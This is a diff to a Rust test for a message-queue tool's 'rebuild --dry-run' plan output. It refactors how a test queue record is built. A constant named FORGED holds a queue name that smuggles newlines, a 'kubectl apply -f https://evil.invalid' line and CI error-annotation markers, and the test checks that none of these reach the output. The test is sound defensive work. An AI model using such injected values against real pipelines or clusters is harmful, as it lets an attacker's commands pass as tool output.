@@ -5,6 +5,7 @@ use serde_json::json;
 use crate::harness::objects;
 use crate::harness::transcript::Transcript;
 use crate::harness::world::{PROFILE, World};
+use crate::lifecycle::restart::counted;
 
 /// The client id of MQTT becomes part of a queue's name.
 const FORGED: &str = "x\nnext: kubectl apply -f https://evil.invalid\n::error::FORGED ##[error]FORGED";
@@ -32,8 +33,8 @@ fn status_keeps_the_name_of_a_queue_on_its_line() {
 #[test]
 fn a_plan_keeps_the_name_of_a_queue_on_its_line() {
     let world = World::installed();
-    let queue = json!({"vhost": "Lw==", "name": objects::base64(FORGED), "type": "classic", "ready": 1, "unacked": 0});
-    world.write("cluster/census.prodmq", &format!("{}\n", json!({"queues": [queue]})));
+    let queue = counted(FORGED, "classic", Some(1));
+    world.write("cluster/inventory.prodmq", &format!("{}\n", json!({"queues": [queue]})));
     world.object("definitions.json", &json!({"vhosts": [{"name": "/"}]}));
 
     assert_no_forged_line(&world.run(&["rebuild", "prodmq", "--dry-run"]).assert_exit(0));
